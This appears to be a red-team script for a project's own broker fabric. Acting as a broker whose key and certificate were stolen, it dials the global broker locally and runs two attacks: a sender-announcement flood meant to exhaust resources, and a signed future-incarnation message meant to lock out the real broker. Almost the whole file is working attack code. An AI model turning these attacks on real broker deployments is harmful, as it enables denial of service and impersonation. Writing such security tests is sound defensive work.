#!/usr/bin/env python3
"""What a thief does who has the key and the certificate of region-a's broker. Needs aioquic (requirements.txt).

It dials the global as that broker and speaks the protocol between brokers (src/logic/wire/BRIDGES.md). End region-a's own broker first.
"""

import argparse
import asyncio
import hashlib
import hmac
import ssl
import struct
import time

import aioquic.tls
from aioquic.asyncio.client import connect
from aioquic.asyncio.protocol import QuicConnectionProtocol
from aioquic.quic.configuration import QuicConfiguration
from aioquic.quic.events import ConnectionTerminated, StreamDataReceived
from support.directory import DIRECTORY, settings
from cryptography import x509
from cryptography.hazmat.primitives import hashes
from cryptography.hazmat.primitives.asymmetric import ec, ed25519
from cryptography.hazmat.primitives.kdf.hkdf import HKDFExpand
from cryptography.hazmat.primitives.serialization import Encoding, PublicFormat, load_pem_private_key

FABRIC, THIEF, GLOBAL, EDGE = "two-region", "region-a/broker-a", "global-broker-g", "global-region-a"
STOLEN = DIRECTORY / "nodes" / "region-a-broker-a"
TENANTS = ("cresco-system", "tenantA", "tenantB")
SLICE_BYTES, HANDLES, LIVE = 16_384, 65_536, 0

# Kinds of control frames.
HELLO, ALLOWED_SET, READY, PROBE, PROBE_ANSWER, ANNOUNCE_SENDER, LINK_KEY = 0x10, 0x11, 0x12, 0x13, 0x14, 0x19, 0x22


# ── The exporter of TLS (RFC 8446, section 7.5), which aioquic does not have ──

exported = {}
derive_secret = aioquic.tls.KeySchedule.derive_secret


def derive_and_keep(schedule, label):
    """The exporter's secret is derived where the one for the client's traffic is."""
    if label == b"c ap traffic":
        exported.update(secret=derive_secret(schedule, b"exp master"), algorithm=schedule.algorithm)
    return derive_secret(schedule, label)


aioquic.tls.KeySchedule.derive_secret = derive_and_keep


def export(label, context):
    algorithm = exported["algorithm"]

    def digest(data):
        return hashlib.new(algorithm.name, data).digest()

    def expand(secret, name, value, length):
        name = b"tls13 " + name
        info = struct.pack(">HB", length, len(name)) + name + bytes([len(value)]) + value
        return HKDFExpand(algorithm, length, info).derive(secret)

    return expand(expand(exported["secret"], label, digest(b""), algorithm.digest_size), b"exporter", digest(context), 32)


# ── Frames ────────────────────────────────────────────────────────────────────


def number(value):
    """A number of variable length."""
    if value < 251:
        return bytes([value])
    head, form = next((h, f) for h, f, bits in ((0xFB, "H", 16), (0xFC, "I", 32), (0xFD, "Q", 64)) if value >> bits == 0)
    return struct.pack(f"<B{form}", head, value)


def text(value):
    data = value if isinstance(value, bytes) else value.encode()
    return number(len(data)) + data


def frame(kind, body):
    return struct.pack("<IBxxx", 4 + len(body), kind) + body


def part(lane, data, opens=0):
    """A slice of a lane in a data stream."""
    return struct.pack("<IIBxxx", lane, len(data), opens) + data


class Bridge(QuicConnectionProtocol):
    """One end of an edge."""

    def __init__(self, *arguments, **options):
        super().__init__(*arguments, **options)
        self.unread, self.frames, self.ended = b"", asyncio.Queue(), None

    def quic_event_received(self, event):
        if isinstance(event, ConnectionTerminated):
            self.ended = event.reason_phrase or f"code {event.error_code}"
            self.frames.put_nowait((None, b""))
        if isinstance(event, StreamDataReceived) and event.stream_id == self.control:
            self.unread += event.data
            while len(self.unread) >= 8 and len(self.unread) >= 4 + struct.unpack_from("<I", self.unread)[0]:
                length, kind = struct.unpack_from("<IB", self.unread)
                body, self.unread = self.unread[8 : 4 + length], self.unread[4 + length :]
                if kind == PROBE:
                    self.say(PROBE_ANSWER, body)
                else:
                    self.frames.put_nowait((kind, body))

    def say(self, kind, body):
        self.send(self.control, frame(kind, body))

    def send(self, stream, data):
        self._quic.send_stream_data(stream, data)
        self.transmit()

    async def hear(self, wanted):
        while (kind := (await self.frames.get())[0]) != wanted:
            if kind is None:
                raise ConnectionError(f"the bridge has ended: {self.ended}")

    async def come_up(self):
        """Both ends say hello, which tenants the edge may carry, and that they are ready."""
        self.control = self._quic.get_next_available_stream_id()
        incarnation = int(time.time() * 1000) + 60_000
        head = number(1) + number(1) + number(0) + text(FABRIC) + text(THIEF) + number(incarnation) + text(EDGE) + number(1)
        self.say(HELLO, head + number(1 << 20) + b"\0" + number(1) + number(1))
        await self.hear(HELLO)
        key = export(b"EXPORTER-glocal-allowed-set", EDGE.encode())
        codes = sorted(hmac.digest(key, tenant.encode(), "sha256")[:16] for tenant in TENANTS)
        self.say(ALLOWED_SET, number(len(codes)) + b"".join(codes) + b"\1")
        self.say(READY, number(0))
        await self.hear(READY)
        self.data = self._quic.get_next_available_stream_id(is_unidirectional=True)

    async def drained(self):
        """Waits until less than 1 MiB is unsent. Returns False if the bridge has ended."""
        # A connection that is being closed has finished its streams before it says why.
        while (stream := self._quic._streams.get(self.data)) and not (self.ended or stream.sender.is_finished):
            if stream.sender._buffer_stop - stream.sender._buffer_start < 1 << 20:
                return True
            await asyncio.sleep(0.002)
        return False


def dial():
    options = QuicConfiguration(
        alpn_protocols=["glocal-bridge/1"], server_name="bridge.glocal", verify_mode=ssl.CERT_NONE, max_data=1 << 24
    )
    options.load_cert_chain(STOLEN / "node.pem", STOLEN / "node.key")
    return connect("127.0.0.1", settings(GLOBAL)["bridge_port"], configuration=options, create_protocol=Bridge)


# ── Attacks ───────────────────────────────────────────────────────────────────


async def h1(options):
    """Announces as many senders as a lane may have, in one lane after the other."""
    body = (number(i) * 2 + text("tenantA") + b"\1" + text("r") + b"\1" + text("a") + text("u") for i in range(HANDLES))
    senders = b"".join(frame(ANNOUNCE_SENDER, sender) for sender in body)
    async with dial() as bridge:
        await bridge.come_up()
        for lane in range(1, options.lanes + 1):
            slices = [part(lane, senders[i : i + SLICE_BYTES]) for i in range(0, len(senders), SLICE_BYTES)]
            bridge.send(bridge.data, part(lane, bytes([LIVE]) + text("tenantA"), 1) + b"".join(slices))
            if not await bridge.drained():
                break
        print(f"{lane} lanes with {HANDLES} senders each; the bridge {bridge.ended or 'is still up'}")


async def h2(options):
    """Says that the broker has an incarnation in the future, in which nobody would believe its next one. Signed, this reaches every broker."""
    incarnation = int((time.time() + options.hours * 3600) * 1000)
    key = load_pem_private_key((STOLEN / "node.key").read_bytes(), None)
    chain = [text(c.public_bytes(Encoding.DER)) for c in x509.load_pem_x509_certificates((STOLEN / "node.pem").read_bytes())]
    link = ed25519.Ed25519PrivateKey.generate().public_key().public_bytes(Encoding.Raw, PublicFormat.Raw)
    fields = (b"glocal link key 1", FABRIC.encode(), THIEF.encode())
    signed = b"".join(struct.pack("<I", len(field)) + field for field in fields) + struct.pack("<Q", incarnation) + link
    signature = key.sign(signed, ec.ECDSA(hashes.SHA256()))
    async with dial() as bridge:
        await bridge.come_up()
        bridge.say(LINK_KEY, text(THIEF) + number(incarnation) + link + number(len(chain)) + b"".join(chain) + text(signature))
        await asyncio.sleep(1)
        print(f"said an incarnation of {options.hours} hours ahead; the bridge {bridge.ended or 'is still up'}")


def main():
    parser = argparse.ArgumentParser(description=__doc__, formatter_class=argparse.RawDescriptionHelpFormatter)
    names = parser.add_subparsers(metavar="NAME", required=True)
    for attack, option, kind, default in ((h1, "--lanes", int, 10), (h2, "--hours", float, 1.9)):
        one = names.add_parser(attack.__name__, help=attack.__doc__, description=attack.__doc__)
        one.add_argument(option, type=kind, default=default, help="%(default)s")
        one.set_defaults(attack=attack)
    options = parser.parse_args()
    asyncio.run(options.attack(options))


if __name__ == "__main__":
    main()
